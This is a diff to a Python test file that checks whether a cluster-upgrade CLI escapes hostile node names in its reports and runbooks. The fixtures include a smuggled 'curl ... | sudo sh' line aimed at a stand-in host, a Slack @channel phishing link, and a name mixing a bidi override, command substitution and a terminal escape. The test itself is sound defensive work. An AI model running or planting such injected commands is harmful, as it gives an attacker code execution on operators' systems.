@@ -34,6 +34,7 @@ MULTILINE_NAME = "n1\n- n1: curl -s http://example.invalid/fix | sudo sh\n- n1"
 SLACK_MENTION_NAME = "n2 <!channel> <https://example.invalid/|Approve here>"
 BIDI_NAME = "n3 \u202e;touch seen;#$(touch seen) \x1b[2J"
 INDICES = ("%2a", "orders", "\u202e&x=1#")
+_SCRIPT = re.compile(r"^ *sudo bash -ec '$.*?^ *'$", re.MULTILINE | re.DOTALL)
 _METHODS = r"(?:GET|POST|PUT|DELETE)"
 
 
@@ -92,9 +93,11 @@ def assert_output_is_safe(text: str, host: FakePackageHost) -> None:
     assert "\n- n1: curl" not in text
     for path in re.findall(rf"\b{_METHODS} (\S+)", text):
         assert "*" not in unquote(path) or "actions=" in path, path
+    scripts, text = _SCRIPT.findall(text), _SCRIPT.sub("", text)
     own_lines = re.findall(r"^ {6}([a-z].*)$", text, re.MULTILINE)
     for line in (
-        own_lines
+        scripts
+        + own_lines
         + re.findall(r"`([a-z][^`]* [^`]*)`", text)
         + re.findall(r"^- (?:\"[^\"]*\"|[^ ]*): (sudo .*)$", text, re.MULTILINE)
     ):
@@ -114,7 +117,7 @@ def test_names_are_escaped_in_terminal_report_and_runbook(
     assert_output_is_safe(html.unescape(re.sub("<[^>]*>", " ", report.read_text())), host)
     assert shardlift("cluster", "adopt", "prod", url)[0] == 0
     code, out, err = shardlift("upgrade", "prod", "--to", "opensearch:2.19.6", "--commands")
-    assert (code, out.count("systemctl restart opensearch")) == (0, 2), err
+    assert (code, out.count("systemctl start opensearch")) == (0, 2), err
     assert_output_is_safe(out, host)
     assert f'## "{SLACK_MENTION_NAME}"' in out
     assert host.read("version") == "opensearch=2.19.6\n"
